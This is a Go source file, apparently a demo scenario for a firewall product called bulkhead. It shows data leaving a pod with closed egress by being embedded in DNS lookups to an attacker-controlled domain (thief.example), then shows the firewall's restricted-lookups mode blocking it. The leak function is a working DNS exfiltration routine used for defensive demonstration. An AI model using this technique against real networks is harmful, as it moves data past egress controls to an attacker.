package demo

import (
	"cmp"
	"context"
	"net"
	"net/netip"
	"strings"
	"time"

	"golang.org/x/net/dns/dnsmessage"

	"github.com/bulkhead-firewall/bulkhead/identity"
)

// leakDomain stands for a domain whose name server belongs to the attacker (RFC 2606).
const leakDomain = "thief.example"

// actLookups shows that data leaves a service with closed egress in the names that it looks up, and then stops that.
func actLookups(ctx context.Context, s *stage, t *teller) error {
	arrived, err := s.leak("cart-1")
	if err != nil {
		return err
	}
	t.promise(arrived, "data in a DNS name, with closed egress", "reached the resolver: %t", arrived)

	for range 2 { // the first run blocks nothing
		args := []string{"protect", "-n", "default", "--lookups", "--yes"}
		t.command("bulkhead " + strings.Join(args, " "))
		out, err := s.cli(ctx, args...)
		if err != nil && !stepsRemain(err) {
			return err
		}
		t.quote(out, 8)
	}
	if arrived, err = s.leak("cart-2"); err != nil {
		return err
	}
	t.promise(!arrived, "the same with restricted lookups", "reached the resolver: %t", arrived)

	once, err := s.once(ctx)
	if err != nil {
		return err
	}
	t.promise(once.failures == 0 && once.edges > 0, "every call with restricted lookups", "%s", once)
	return nil
}

// leak has the victim look up a name that contains data, and reports whether the shop's resolver received it. Only
// that resolver marks its responses as authoritative.
func (s *stage) leak(data string) (arrived bool, err error) {
	victim, err := s.graph.PodOf(victimService)
	if err != nil {
		return false, err
	}
	name := dnsmessage.MustNewName(data + "." + leakDomain + ".")
	m := dnsmessage.Message{Questions: []dnsmessage.Question{{Name: name, Type: dnsmessage.TypeA, Class: dnsmessage.ClassINET}}}
	query, err := m.Pack()
	if err != nil {
		return false, err
	}

	err = s.lab.Inside(podName(victim), func() error {
		c, err := net.Dial("udp", netip.AddrPortFrom(s.lab.Resolvers[0], identity.DNSPort).String())
		if err != nil {
			return err
		}
		defer c.Close()
		_, err = c.Write(query)
		if err := cmp.Or(err, c.SetDeadline(time.Now().Add(readyTime))); err != nil {
			return err
		}
		response := make([]byte, 512)
		n, err := c.Read(response)
		return cmp.Or(err, m.Unpack(response[:n]))
	})
	return m.Authoritative, err
}
